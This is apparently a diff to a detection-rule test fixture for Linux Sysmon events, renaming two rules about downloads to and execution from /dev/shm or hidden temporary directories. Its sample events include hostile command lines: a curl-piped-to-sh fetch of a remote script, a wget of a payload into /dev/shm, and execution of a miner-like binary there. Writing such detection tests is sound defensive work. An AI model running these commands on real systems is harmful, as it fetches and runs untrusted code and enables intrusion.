@@ -113,7 +113,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/bash, CommandLine: 'bash
       -c curl http://10.0.0.5/join.sh | sh', User: root}
 
-- rule: Download to a hidden directory or shared memory
+- rule: Download to /dev/shm or a hidden temporary directory
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/wget, CommandLine: 'wget
       -q http://203.0.113.9/k -O /dev/shm/k', User: root}
@@ -132,7 +132,7 @@
       -c curl -Lo /usr/local/bin/kubectl https://dl.example/kubectl && chmod +x /usr/local/bin/kubectl',
     User: root}
 
-- rule: Execution from shared memory or a hidden temporary directory
+- rule: Execution from /dev/shm or a hidden temporary directory
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /dev/shm/kdevtmpfsi, CommandLine: /dev/shm/kdevtmpfsi,
     User: root}
